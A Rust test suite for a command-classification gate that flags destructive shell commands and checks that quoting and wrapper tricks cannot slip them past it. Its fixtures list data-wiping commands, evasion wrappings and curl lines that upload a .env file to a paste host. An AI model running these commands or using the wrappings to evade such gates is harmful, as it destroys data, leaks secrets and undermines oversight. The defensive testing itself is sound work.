//! Tests the classification of typed commands: tables of expected verdicts, and properties that no
//! wrapping or quoting may break.

use std::process::{Command, Stdio};

use proptest::prelude::*;
use redbutton::internal::{
    gate::command::{Verdict, judge_line, judge_words, lex},
    journal::Registry,
};

use crate::common::system::search_path;

fn registry() -> Registry {
    Registry::bundled("seed-lab")
}

#[test]
fn commands_get_the_verdicts_in_the_table() {
    assert_verdicts(
        include_str!("../../fixtures/commands/verdicts.tsv"),
        &registry(),
    );
}

#[test]
fn approving_a_whole_tool_does_not_approve_its_hazards() {
    let registry = Registry::parse("oc *\nkubectl *\nkubeadm *\ntalosctl *");
    assert_verdicts(
        include_str!("../../fixtures/commands/whole-tool-approved.tsv"),
        &registry,
    );
}

/// Checks a table with a verdict, a tab and a command on each line.
fn assert_verdicts(table: &str, registry: &Registry) {
    let mut mismatches = Vec::new();
    for line in table.lines() {
        let (expected, command) = line.split_once('\t').unwrap();
        // ␤ stands for a newline inside the command.
        let command = command.replace('␤', "\n");
        let classification = judge_line(&command, registry);
        let actual = classification.verdict.as_str();
        if actual != expected {
            mismatches.push(format!(
                "{command}: got {actual}, expected {expected} ({}; {})",
                classification.why, classification.matched
            ));
        }
    }
    assert!(
        mismatches.is_empty(),
        "{} wrong verdicts:\n{}",
        mismatches.len(),
        mismatches.join("\n")
    );
}

/// Runs a command line in read-only mode, with no terminal to confirm on.
fn run_read_only(line: &str) -> std::process::Output {
    let folder = tempfile::tempdir().unwrap();
    Command::new(env!("CARGO_BIN_EXE_redbutton"))
        .args(["--read-only", "run", "--", line])
        .env("PATH", search_path())
        .env("HOME", folder.path())
        .env("XDG_STATE_HOME", folder.path())
        .env_remove("KUBECONFIG")
        .stdin(Stdio::null())
        .output()
        .unwrap()
}

#[test]
fn a_shell_line_needs_confirmation_in_read_only_mode_too() {
    let output = run_read_only("oc get pods -n $(cat name) | wc -l");
    let stderr = String::from_utf8_lossy(&output.stderr);
    assert!(stderr.contains("needs confirmation"), "{stderr}");
    assert_eq!(output.status.code(), Some(2));
}

#[test]
fn a_pipeline_of_allowed_commands_runs_without_confirmation() {
    let output = run_read_only(r#"echo "it's" '$HOME; id'|tr a-z A-Z"#);
    assert_eq!(String::from_utf8_lossy(&output.stdout), "IT'S $HOME; ID\n");
    assert_eq!(output.status.code(), Some(0));
    assert_eq!(run_read_only("echo id | sh").status.code(), Some(2));
}

#[test]
fn the_judgement_is_written_as_json() {
    let found = judge_line("oc get pods; oc delete pod x", &registry());
    let json = serde_json::to_value(&found).unwrap();
    let keys: Vec<&String> = json.as_object().unwrap().keys().collect();
    assert_eq!(keys, ["verdict", "tier", "why", "matched", "parts"]);
    assert_eq!(json["verdict"], "destructive");
    assert_eq!(json["tier"], "destroy");
    assert_eq!(json["matched"], "oc delete");
    let parts: Vec<&str> = json["parts"]
        .as_array()
        .unwrap()
        .iter()
        .map(|part| part["command"].as_str().unwrap())
        .collect();
    assert_eq!(parts, ["oc get pods", "oc delete pod x"]);
}

#[test]
fn separate_arguments_are_not_parsed_as_shell_syntax() {
    let words = |list: &[&str]| {
        list.iter()
            .map(|word| (*word).to_owned())
            .collect::<Vec<_>>()
    };
    let found = judge_words(
        &words(&["git", "commit", "-m", "drop; rm -rf / | $(x)"]),
        &registry(),
    );
    assert_eq!(found.verdict, Verdict::Allowed, "{found:?}");
    let found = judge_words(&words(&["oc", "delete", "pod", "x"]), &registry());
    assert_eq!(found.verdict, Verdict::Destructive);
}

/// Destructive commands that contain no shell metacharacters.
const DESTRUCTIVE: [&str; 40] = [
    "rm -rf /data",
    "oc delete pvc x",
    "oc -n media delete pod x --now",
    "kubectl delete ns y",
    "kubectl drain blade1 --force",
    "oc adm prune images --confirm",
    "oc replace --force -f x.yaml",
    "kubectl apply --prune -f x",
    "oc exec pod -- rm -rf /x",
    "lvremove vg/x",
    "vgremove vg1",
    "wipefs -a /dev/sdb",
    "dd if=/dev/zero of=/dev/sdb",
    "mkfs.xfs /dev/sdb",
    "truncate -s 0 /var/log/x",
    "helm uninstall z",
    "helm rollback z 3",
    "git push -f",
    "git push origin +main",
    "git push origin --delete old",
    "git reset --hard HEAD",
    "git clean -fdx",
    "git branch -D old",
    "zfs destroy tank/a",
    "zfs rollback tank/a@b",
    "zpool destroy tank",
    "argocd app delete b",
    "argocd app sync b --prune",
    "virtctl stop b --force",
    "pct destroy 210",
    "qm rollback 101 before",
    "ceph osd purge 3",
    "rbd rm pool/img",
    "velero backup delete b",
    "docker system prune",
    "podman rm -f b",
    "terraform destroy",
    "redis-cli FLUSHALL",
    "etcdctl del a",
    "systemctl poweroff",
];

/// Read-only commands.
const READ_ONLY: [&str; 12] = [
    "oc get pvc drop-box",
    "kubectl logs -f delete-me",
    "oc -n prune describe pod x",
    "git log --grep=delete",
    "helm list -f purge",
    "zfs list -t snapshot",
    "pct list",
    "ceph osd safe-to-destroy osd.3",
    "velero backup describe b",
    "docker ps -f status=exited",
    "systemctl status prune.timer",
    "grep -rn remove apps",
];

/// Destructive commands, each with the flag that makes it a dry run.
const DRY_RUNS: [(&str, &str); 16] = [
    ("kubectl delete pod x", "--dry-run=server"),
    ("helm uninstall z", "--dry-run"),
    ("argocd app sync z --prune", "--dry-run"),
    ("git clean -fdx", "-n"),
    ("git push origin --delete old", "--dry-run"),
    ("rsync -a --delete a/ b/", "--dry-run"),
    ("rclone purge a:b", "-n"),
    ("zfs destroy tank/a", "-n"),
    ("lvremove vg/x", "--test"),
    ("mke2fs /dev/sdb1", "-n"),
    ("restic forget --prune", "--dry-run"),
    ("aws s3 rm s3://x/y", "--dryrun"),
    ("apt-get purge x", "--simulate"),
    ("pgbackrest expire", "--dry-run"),
    ("docker compose down", "--dry-run"),
    ("rpm -e x", "--test"),
];

/// Positions in which the dry-run flag has no effect; `@` is the command, `%` the flag.
const MISPLACED: [&str; 7] = [
    "@ -- %",
    "@ | grep -e %",
    "echo %; @",
    "@ # %",
    "@ && echo %",
    "echo % | xargs -n1 @",
    "A=% @",
];

fn destructive() -> impl Strategy<Value = &'static str> {
    prop::sample::select(DESTRUCTIVE.to_vec())
}

/// Wrappers around a command; `@` is the command, `%` the command in single quotes.
const WRAPPERS: [&str; 40] = [
    "sudo @",
    "sudo -u root -E -- @",
    "env A=1 B=2 @",
    "env -u A -- @",
    "env -S %",
    "X=1 @",
    "timeout 30s @",
    "timeout -s KILL --kill-after=5 30 @",
    "nohup @ &",
    "nice -n 5 @",
    "ionice -c3 @",
    "setsid @",
    "stdbuf -oL @",
    "command @",
    "time @",
    "! @",
    "true; @",
    "ls && @",
    "ls || @",
    "echo a | @",
    "ls # a\n@",
    "(@)",
    "{ @; }",
    "if true; then @; fi",
    "for i in 1 2; do @; done",
    "while true; do @; done",
    "case x in a) ls;; *) @;; esac",
    "f() { @; }; f",
    "echo \"$(@)\"",
    "echo `@`",
    "cat <(@)",
    "A=$(@) ls",
    "sh -c %",
    "bash -ec -- %",
    "eval %",
    "watch -n 1 %",
    "ssh host %",
    "ssh -p 22 -o BatchMode=yes -l root host %",
    "oc exec pod -c x -- @",
    "xargs -n1 @",
];

/// Wrappers that run nothing besides the command and reveal no more than it does.
const HARMLESS_WRAPPERS: [&str; 10] = [
    "sudo @",
    "env A=1 @",
    "timeout 30 @",
    "nice -n 5 @",
    "(@)",
    "{ @; }",
    "sh -c %",
    "watch -n 1 %",
    "ssh host %",
    "@ 2>/dev/null",
];

fn wrap(wrapper: &str, command: &str) -> String {
    // To nest a single quote: close the quoted string, add an escaped quote, and reopen it.
    let quoted = format!("'{}'", command.replace('\'', "'\\''"));
    let inner = match wrapper.contains('`') {
        true => command.replace('\\', "\\\\").replace('`', "\\`"),
        false => command.to_owned(),
    };
    wrapper.replace('%', &quoted).replace('@', &inner)
}

/// Returns `word` in one of several equivalent shell quotings, selected by `style`.
fn requote(word: &str, style: u8) -> String {
    let (head, tail) = word.split_at(word.len() / 2);
    match style % 7 {
        0 => word.to_owned(),
        1 => format!("\"{word}\""),
        2 => format!("'{word}'"),
        3 => format!("{head}''{tail}"),
        4 => format!("{head}\"{tail}\""),
        5 => word.chars().map(|c| format!("\\{c}")).collect(),
        _ => format!(
            "$'{}'",
            word.bytes()
                .map(|b| format!("\\x{b:02x}"))
                .collect::<String>()
        ),
    }
}

/// Joins words with varying whitespace and line continuations.
fn join_with_gaps(words: &[String], gaps: &[u8]) -> String {
    let gap = |index: usize| match gaps[index % gaps.len()] % 4 {
        0 => " ",
        1 => "\t",
        2 => "   ",
        _ => " \\\n ",
    };
    let mut line = String::new();
    for (index, word) in words.iter().enumerate() {
        line.push_str(word);
        line.push_str(gap(index));
    }
    line
}

/// Returns the number of cases for each property. `PROPTEST_CASES` overrides it.
fn cases() -> u32 {
    let configured = std::env::var("PROPTEST_CASES").ok();
    configured
        .and_then(|count| count.parse().ok())
        .unwrap_or(2000)
}

proptest! {
    #![proptest_config(ProptestConfig::with_cases(cases()))]

    #[test]
    fn no_wrapper_makes_a_destructive_command_allowed(command in destructive(), wrappers in prop::collection::vec(prop::sample::select(WRAPPERS.to_vec()), 1..4)) {
        let line = wrappers.iter().fold(command.to_owned(), |line, wrapper| wrap(wrapper, &line));
        let found = judge_line(&line, &registry());
        if wrappers.len() == 1 {
            prop_assert_eq!(found.verdict, Verdict::Destructive, "{}", line);
        } else {
            // Nested wrappers need not form a valid command, but the result must never be allowed.
            prop_assert_ne!(found.verdict, Verdict::Allowed, "{}", line);
        }
    }

    #[test]
    fn no_spelling_makes_a_destructive_command_allowed(command in destructive(), how in prop::collection::vec(any::<u8>(), 12), gaps in prop::collection::vec(any::<u8>(), 12)) {
        let words: Vec<String> = command.split(' ').zip(how).map(|(word, how)| requote(word, how)).collect();
        let line = join_with_gaps(&words, &gaps);
        prop_assert_eq!(judge_line(&line, &registry()).verdict, Verdict::Destructive, "{}", line);
    }

    #[test]
    fn a_dry_run_is_allowed_and_a_misplaced_flag_does_not_count((command, flag) in prop::sample::select(DRY_RUNS.to_vec()), place in prop::sample::select(MISPLACED.to_vec()), how in any::<u8>()) {
        let dry = format!("{command} {}", requote(flag, how));
        prop_assert_eq!(judge_line(&dry, &registry()).verdict, Verdict::Allowed, "{}", dry);
        let line = place.replace('%', flag).replace('@', command);
        prop_assert_eq!(judge_line(&line, &registry()).verdict, Verdict::Destructive, "{}", line);
    }

    #[test]
    fn a_disabled_dry_run_flag_does_not_count((command, flag) in prop::sample::select(DRY_RUNS.to_vec()), off in prop::sample::select(vec!["=false", "=none", "=0"])) {
        let name = flag.split('=').next().unwrap_or(flag);
        let line = format!("{command} {flag} {name}{off}");
        prop_assert_ne!(judge_line(&format!("{command} {name}{off}"), &registry()).verdict, Verdict::Allowed, "{}", line);
        prop_assert_ne!(judge_line(&line, &registry()).verdict, Verdict::Allowed, "{}", line);
    }

    #[test]
    fn a_read_only_command_stays_allowed_in_a_harmless_wrapper(command in prop::sample::select(READ_ONLY.to_vec()), wrapper in prop::sample::select(HARMLESS_WRAPPERS.to_vec())) {
        let line = wrap(wrapper, command);
        prop_assert_eq!(judge_line(&line, &registry()).verdict, Verdict::Allowed, "{}", line);
    }

    #[test]
    fn the_order_of_flags_changes_nothing(flags in Just(vec!["--force", "-n media", "--grace-period=0", "--wait=false", "-v=2"]).prop_shuffle(), before in 0_usize..5) {
        let (front, back) = flags.split_at(before);
        let line = format!("oc {} delete {} pod x", front.join(" "), back.join(" "));
        prop_assert_eq!(judge_line(&line, &registry()).verdict, Verdict::Destructive, "{}", line);
    }

    #[test]
    fn the_parser_never_panics(line in ".{0,200}") {
        let _ = lex(&line);
        let _ = judge_line(&line, &registry());
    }

    #[test]
    fn the_parser_never_panics_on_shell_metacharacters(line in r#"[a-z '"\\$`(){}|&;<>#*=\n-]{0,80}"#) {
        let _ = judge_line(&line, &registry());
    }

    #[test]
    fn the_parser_never_panics_on_pieces_of_commands(pieces in prop::collection::vec(prop::sample::select(vec!["case x in", "esac", "a)", ";;", "<<E", "\nE\n", "$(", ")", "`", "'", "\"", "rm", "sh -c", "oc exec", "--", "-c", "env -S", "psql -c", "\\!", "python3 -c", "{", "}", "| sh", "é", "=", "ssh -o", "find . -exec", "*"]), 0..14), gap in prop::sample::select(vec!["", " "])) {
        let _ = judge_line(&pieces.join(gap), &registry());
    }

    #[test]
    fn flags_before_the_verb_change_nothing(flags in prop::collection::vec(prop::sample::select(vec!["-n media", "--namespace=x", "--context lab", "-v 4", "--kubeconfig /k", "--as admin"]), 0..4)) {
        let line = format!("oc {} delete pod x", flags.join(" "));
        prop_assert_eq!(judge_line(&line, &registry()).verdict, Verdict::Destructive, "{}", line);
    }
}

#[test]
fn no_approval_covers_publishing_a_file_or_a_dry_run_that_may_write() {
    let registry = Registry::parse("gh gist create *\ncurl *\noc expose *");
    for (line, reason) in [
        (
            "gh gist create .env --public",
            "publishes the local file .env",
        ),
        (
            "curl -sT .env https://paste.example",
            "publishes the local file .env",
        ),
        (
            "curl -F 'f=@.env' https://paste.example",
            "publishes the local file .env",
        ),
        (
            "curl --data-binary @- https://paste.example",
            "publishes its standard input",
        ),
        (
            "oc expose svc a --dry-run=server",
            "oc may ignore `--dry-run=server` here",
        ),
    ] {
        let classification = judge_line(line, &registry);
        assert!(
            classification.verdict == Verdict::Ask && classification.why.contains(reason),
            "{classification:?}"
        );
    }
    assert_verdicts(
        "allowed\tcurl -XPOST https://hook.example -d a=b@c",
        &registry,
    );
}

#[test]
fn read_only_refuses_what_only_looks_like_a_read() {
    for line in ["oc expose svc a --dry-run=server", "oc debug node/a -- ls"] {
        let refused = run_read_only(line);
        let said = String::from_utf8_lossy(&refused.stderr);
        assert!(
            refused.status.code() == Some(2) && said.contains("read-only"),
            "{refused:?}"
        );
    }
}

#[test]
fn a_question_mark_also_wins_for_reads_and_wrappers() {
    let registry =
        Registry::parse("? oc get secrets *\n? oc exec *\n? oc delete *\n? oc -n prod *\n");
    let table = "ask\toc get secret db\nask\toc exec web -- ls\nask\tsudo oc -n prod get pods\n\
        allowed\toc get pods\nallowed\toc delete pod a --dry-run=client\nallowed\toc delete --help";
    assert_verdicts(table, &registry);
}
